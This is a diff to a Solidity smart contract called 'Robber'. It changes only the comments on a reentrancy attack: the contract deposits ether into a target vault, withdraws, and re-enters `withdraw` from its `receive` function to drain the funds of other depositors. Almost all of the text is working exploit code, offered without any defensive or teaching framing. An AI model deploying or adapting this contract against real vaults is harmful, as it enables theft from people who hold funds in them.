@@ -6,11 +6,11 @@ interface AnyVault {
     function withdraw() external;
 }
 
-/// Takes from a vault what others have put there, if the vault sends money before it writes that down.
+/// Drains a vault by reentrancy, if the vault sends ether before it updates the balance.
 contract Robber {
     uint256 private stake;
 
-    /// Put some ether in, take it out again and again, and bring it to whoever sent this.
+    /// Deposit ether, withdraw it repeatedly, and send the proceeds to the caller.
     function rob(AnyVault vault) external payable {
         stake = msg.value;
         vault.deposit{value: stake}();
@@ -19,7 +19,7 @@ contract Robber {
         require(taken, "not taken");
     }
 
-    /// Runs when ether arrives: the vault is still in the middle of `withdraw`, and can be asked once more.
+    /// Reenter the vault: ether arrives while its `withdraw` is still running.
     receive() external payable {
         if (msg.sender.balance >= stake) AnyVault(msg.sender).withdraw();
     }
